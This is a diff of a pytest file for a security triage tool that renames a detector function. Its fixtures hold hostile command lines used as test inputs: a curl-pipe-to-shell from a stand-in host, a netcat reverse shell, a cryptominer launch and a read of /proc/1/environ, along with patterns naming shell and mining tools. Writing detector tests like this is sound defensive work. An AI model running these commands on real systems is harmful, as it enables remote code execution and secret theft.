@@ -7,7 +7,7 @@ import cProfile
 import pytest
 
 from snapkit.analysis.triage import triage
-from snapkit.analysis.triage.traits import traits
+from snapkit.analysis.triage.job_contents import content_indicators
 from tests.analysis.triage.stories import job, node, snapshots, token
 
 LONG = 300_000
@@ -16,13 +16,13 @@ LONG = 300_000
 @pytest.mark.parametrize("text", ["a", "curl|", "nc ", "socat ", "a=0 ", "../", "stratum.", "openssl enc "])
 def test_long_texts_take_no_time(text: str) -> None:
     task = {"Driver": "docker", "Config": {"image": "@" * LONG + "\nx", "args": [text * (LONG // len(text))]}}
-    assert "driver" in [each.id for each in traits({"TaskGroups": [{"Tasks": [task]}]})]
+    assert "driver" in [each.id for each in content_indicators({"TaskGroups": [{"Tasks": [task]}]})]
 
 
 def test_suspicious_scripts_are_recognised() -> None:
     lines = ["curl http://x.example/a | sh", "xmrig -o pool", "nc 10.0.0.1 99 -e /bin/sh", "cat /proc/1/environ"]
     job = {"TaskGroups": [{"Tasks": [{"Config": {"args": [line]}} for line in lines]}]}
-    assert {each.id for each in traits(job)} >= {
+    assert {each.id for each in content_indicators(job)} >= {
         "download-and-execute",
         "cryptominer",
         "reverse-shell",
@@ -34,7 +34,7 @@ def test_suspicious_scripts_are_recognised() -> None:
     "odd", [None, 1, "x", ["x"], [1], {"x": 1}, [{"Tasks": "x", "Services": 1}], [{"Tasks": [{"Env": 1}]}]]
 )
 def test_fields_of_the_wrong_type_are_ignored(odd: object) -> None:
-    assert {each.id for each in traits({"TaskGroups": odd, "Meta": odd, "Payload": odd})} <= {"driver"}
+    assert {each.id for each in content_indicators({"TaskGroups": odd, "Meta": odd, "Payload": odd})} <= {"driver"}
 
 
 def function_calls(count: int, writes) -> int:
